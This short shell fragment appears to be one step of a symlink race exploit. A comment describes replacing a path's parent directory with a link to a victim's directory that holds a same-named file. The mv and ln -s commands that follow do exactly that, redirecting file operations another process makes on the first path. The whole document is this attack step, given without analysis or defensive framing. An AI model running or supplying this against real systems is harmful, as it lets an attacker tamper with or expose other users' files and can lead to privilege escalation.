# Replaces the parent directory with a link to the victim's directory, which contains a file of the same name.
mv "${1%/*}" "${1%/*}.away"
ln -s "${2%/*}" "${1%/*}"
